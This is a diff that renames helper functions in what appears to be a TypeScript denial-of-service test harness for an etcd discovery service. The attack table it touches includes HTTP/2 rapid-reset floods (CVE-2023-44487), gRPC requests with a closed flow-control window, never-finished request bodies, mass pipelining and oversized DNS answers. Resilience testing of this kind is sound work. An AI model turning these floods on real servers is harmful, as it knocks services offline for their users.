@@ -13,20 +13,20 @@ import * as rpc from "#wire/proto/gen/rpc.ts";
 import type { Attack, Victim } from "./attack.ts";
 import { HIDDEN_COSTS } from "./hidden-costs.ts";
 import {
-  attackerAddress,
-  every,
+  encodeGrpcCalls,
   FORM,
-  grpcCalls,
+  getAttackerAddress,
+  getConnectionAddress,
   HOST,
-  hold,
+  holdConnections,
   onStop,
-  ownAddress,
   type Port,
   PROXY_ADDRESS,
-  pour,
   repeat,
+  runEvery,
   send,
   sendOk,
+  writeRepeatedly,
 } from "./traffic.ts";
 import { UNREAD_RESPONSES } from "./unread-responses.ts";
 
@@ -41,7 +41,7 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
     target: "service",
     async start(victim) {
       const { port } = victim;
-      const token = await newToken(port, 1);
+      const token = await createToken(port, 1);
       await sendOk(
         { port, method: "PUT", path: `/${token}/abc`, headers: FORM },
         "value=a=http://a.test:2380",
@@ -50,8 +50,10 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
         key: Buffer.from(`/_etcd/registry/${token}/members/abc`),
         value: Buffer.from("b=http://b.test:2380"),
       });
-      hold(http2(victim), 1, (socket) => {
-        socket.resume().write(Buffer.concat([HELLO, grpcCalls(1, "KV/Put", rpc.encodePutRequest(put))]));
+      holdConnections(http2(victim), 1, (socket) => {
+        socket
+          .resume()
+          .write(Buffer.concat([HELLO, encodeGrpcCalls(1, "KV/Put", rpc.encodePutRequest(put))]));
         socket.setTimeout(10, () => socket.destroy());
       });
     },
@@ -59,7 +61,7 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
   "service-rapid-reset": { target: "service", start: ({ port }) => resetRapidly(port, 1) },
   "tls-handshakes": {
     target: "service",
-    start: (victim) => hold(http1(victim), 32, (socket) => socket.destroy()),
+    start: (victim) => holdConnections(http1(victim), 32, (socket) => socket.destroy()),
   },
   "rapid-reset-over-tls": {
     target: "service",
@@ -76,9 +78,9 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
   "large-dns-answers": {
     target: "service",
     async start({ port, dnsPort }) {
-      const query = srvQuery(await domainOf(port, await newLargeToken(port, 9, 9)), 1);
-      const socket = createSocket("udp4").bind(0, attackerAddress());
-      every(5, () => socket.send(query, dnsPort, HOST));
+      const query = buildSrvQuery(await fetchDomain(port, await createLargeToken(port, 9, 9)), 1);
+      const socket = createSocket("udp4").bind(0, getAttackerAddress());
+      runEvery(5, () => socket.send(query, dnsPort, HOST));
       onStop(() => socket.close());
     },
   },
@@ -86,8 +88,8 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
     target: "service",
     async start(victim) {
       const { port } = victim;
-      const token = await newLargeToken(port, 9, 32);
-      hold(http1(victim), 190, (socket, index) => {
+      const token = await createLargeToken(port, 9, 32);
+      holdConnections(http1(victim), 190, (socket, index) => {
         socket.write(`GET /${token} HTTP/1.1\r\nHost: h${index}.test\r\nAccept: text/event-stream\r\n\r\n`);
       });
       void repeat({ port, path: `/${token}`, headers: { Accept: "text/html" } });
@@ -96,14 +98,14 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
   "open-pages-with-many-spellings": {
     target: "default-service",
     async start({ port }) {
-      const token = await newTokenWithLargePage(port);
+      const token = await createTokenWithLargePage(port);
       const open = (socket: Socket, index: number): void => {
         const target = `/${token}${"/".repeat(index)}?n=${index}`;
         socket.write(
           `GET ${target} HTTP/1.1\r\nHost: h${index % 10}.test\r\nAccept: text/event-stream\r\n\r\n`,
         );
       };
-      hold(port, 950, open, (index) => ownAddress(index % 5));
+      holdConnections(port, 950, open, (index) => getConnectionAddress(index % 5));
     },
   },
   "busy-addresses-of-an-ipv6-network": {
@@ -123,7 +125,7 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
     },
     start({ port }) {
       for (let index = 0; index < 1000; index++)
-        void repeat({ port, path: "/about", localAddress: ownAddress(index) });
+        void repeat({ port, path: "/about", localAddress: getConnectionAddress(index) });
     },
   },
   "service-unread-watches": { target: "service", start: (victim) => watchLargeToken(victim, http2(victim)) },
@@ -140,8 +142,8 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
     async start({ port }) {
       await putLargeValue(port);
       const range = rpc.encodeRangeRequest(rpc.newRangeRequest({ key: Buffer.from("large/a") }));
-      const calls = Buffer.concat([CLOSED_WINDOW, grpcCalls(1000, "KV/Range", range)]);
-      hold(port, 5, (socket) => socket.resume().write(calls));
+      const calls = Buffer.concat([CLOSED_WINDOW, encodeGrpcCalls(1000, "KV/Range", range)]);
+      holdConnections(port, 5, (socket) => socket.resume().write(calls));
     },
   },
   "unread-ranges-on-many-connections": {
@@ -149,8 +151,11 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
     async start({ port }) {
       await putLargeFolder(port);
       const range = rpc.newRangeRequest({ key: Buffer.from("large/"), rangeEnd: Buffer.from("large0") });
-      const call = Buffer.concat([CLOSED_WINDOW, grpcCalls(1, "KV/Range", rpc.encodeRangeRequest(range))]);
-      hold(port, 200, (socket) => socket.resume().write(call));
+      const call = Buffer.concat([
+        CLOSED_WINDOW,
+        encodeGrpcCalls(1, "KV/Range", rpc.encodeRangeRequest(range)),
+      ]);
+      holdConnections(port, 200, (socket) => socket.resume().write(call));
     },
   },
   "unread-json-on-many-connections": {
@@ -159,7 +164,7 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
       await putLargeFolder(port);
       const body = JSON.stringify({ key: btoa("large/"), range_end: btoa("large0") });
       const head = `POST /v3/kv/range HTTP/1.1\r\nHost: x\r\nContent-Length: ${body.length}`;
-      hold(port, 200, (socket) => socket.write(`${head}\r\n\r\n${body}`));
+      holdConnections(port, 200, (socket) => socket.write(`${head}\r\n\r\n${body}`));
     },
   },
   "unread-watches-on-many-connections": {
@@ -184,13 +189,13 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
     needsCopy: true,
     start({ port, installation }) {
       for (const folder of ["dist", "src", "public"]) rmSync(join(installation, folder), { recursive: true });
-      every(20, () => void send({ port, path: "/ui/" }).catch(() => undefined));
+      runEvery(20, () => void send({ port, path: "/ui/" }).catch(() => undefined));
     },
   },
   "bodies-that-never-come": {
     target: "node",
     start({ port }) {
-      hold(port, 200, (socket) => {
+      holdConnections(port, 200, (socket) => {
         socket.resume().write("POST /v3/kv/range HTTP/1.1\r\nHost: x\r\nTransfer-Encoding: chunked\r\n\r\n");
       });
     },
@@ -210,16 +215,16 @@ let tokens = 0;
  * Creates a token. Each request comes from a different network, because `--public` limits the rate per network.
  * @param more Additional query parameters.
  */
-export async function newToken(port: number, size: number, more = ""): Promise<string> {
+export async function createToken(port: number, size: number, more = ""): Promise<string> {
   const localAddress = `127.2.${tokens++ % 256}.1`;
   return new URL(await sendOk({ port, localAddress, path: `/new?size=${size}${more}` })).pathname.slice(1);
 }
 
-export async function domainOf(port: number, token: string): Promise<string> {
+export async function fetchDomain(port: number, token: string): Promise<string> {
   return (await sendOk({ port, path: `/${token}?domain` })).trim();
 }
 
-export function srvQuery(domain: string, id: number): Buffer {
+export function buildSrvQuery(domain: string, id: number): Buffer {
   const name = `_etcd-server._tcp.${domain}`;
   return encode({ type: "query", id, questions: [{ type: "SRV", name }] });
 }
@@ -233,8 +238,8 @@ export function formatLargeMember(member: number): string {
   );
 }
 
-export async function newLargeToken(port: number, size: number, members: number): Promise<string> {
-  const token = await newToken(port, size);
+export async function createLargeToken(port: number, size: number, members: number): Promise<string> {
+  const token = await createToken(port, size);
   for (let member = 1; member <= members; member++)
     await sendOk(
       { port, method: "PUT", path: `/${token}/${member}`, headers: FORM },
@@ -247,13 +252,13 @@ export async function newLargeToken(port: number, size: number, members: number)
  * Creates a token whose page is very large. The page has commands for each declared member, in which the shell's and
  * HTML's quoting multiply every apostrophe.
  */
-function newTokenWithLargePage(port: number): Promise<string> {
+function createTokenWithLargePage(port: number): Promise<string> {
   const domain = `${"d".repeat(56)}.`.repeat(4);
   const members = Array.from(
     { length: 7 },
     (_, at) => `&member=${`m${at}`.padEnd(250, "'")}=http://m${at}.${domain}test:2380`,
   );
-  return newToken(port, members.length, members.join(""));
+  return createToken(port, members.length, members.join(""));
 }
 
 async function putLargeValue(port: number, name = "a"): Promise<void> {
@@ -267,11 +272,11 @@ async function putLargeFolder(port: number): Promise<void> {
 }
 
 function resetRapidly(port: Port, connections: number): void {
-  hold(port, connections, pourResets);
+  holdConnections(port, connections, floodWithResets);
 }
 
 /** Opens and resets 20,000 streams a second (CVE-2023-44487). */
-function pourResets(socket: Socket): void {
+function floodWithResets(socket: Socket): void {
   const request = frame(
     FrameType.headers,
     FrameFlag.endHeaders | FrameFlag.endStream,
@@ -281,7 +286,7 @@ function pourResets(socket: Socket): void {
   const pair = Buffer.concat([request, rstStream(1)]);
   let id = 1;
   socket.write(HELLO);
-  pour(socket, 10, () => {
+  writeRepeatedly(socket, 10, () => {
     const batch = Buffer.alloc(200 * pair.length, pair);
     for (let at = 0; at < batch.length; at += pair.length, id += 2) {
       batch.writeUInt32BE(id, at + 5);
@@ -298,11 +303,11 @@ function pipelineMetrics(port: Port): void {
 /** Sends a request 1,500 times at once. Each connection is replaced when it has its responses. */
 function pipeline(port: Port, request: string): void {
   const requests = `${`${request}\r\n`.repeat(29)}${request}Connection: close\r\n\r\n`;
-  hold(port, 50, (socket) => socket.resume().write(requests));
+  holdConnections(port, 50, (socket) => socket.resume().write(requests));
 }
 
 async function watchLargeToken({ port }: Victim, to: Port = port): Promise<void> {
-  leaveWatchesUnread(to, `/_etcd/registry/${await newLargeToken(port, 9, 32)}/members`);
+  leaveWatchesUnread(to, `/_etcd/registry/${await createLargeToken(port, 9, 32)}/members`);
 }
 
 /** Opens watches on the whole history of a folder, with a flow-control window of 0. */
@@ -310,6 +315,6 @@ function leaveWatchesUnread(port: Port, folder: string, connections = 50, stream
   const range = { key: Buffer.from(`${folder}/`), rangeEnd: Buffer.from(`${folder}0`) };
   const createRequest = rpc.newWatchCreateRequest({ ...range, startRevision: 1 });
   const watch = rpc.encodeWatchRequest(rpc.newWatchRequest({ createRequest }));
-  const calls = Buffer.concat([CLOSED_WINDOW, grpcCalls(streams, "Watch/Watch", watch)]);
-  hold(port, connections, (socket) => socket.resume().write(calls));
+  const calls = Buffer.concat([CLOSED_WINDOW, encodeGrpcCalls(streams, "Watch/Watch", watch)]);
+  holdConnections(port, connections, (socket) => socket.resume().write(calls));
 }
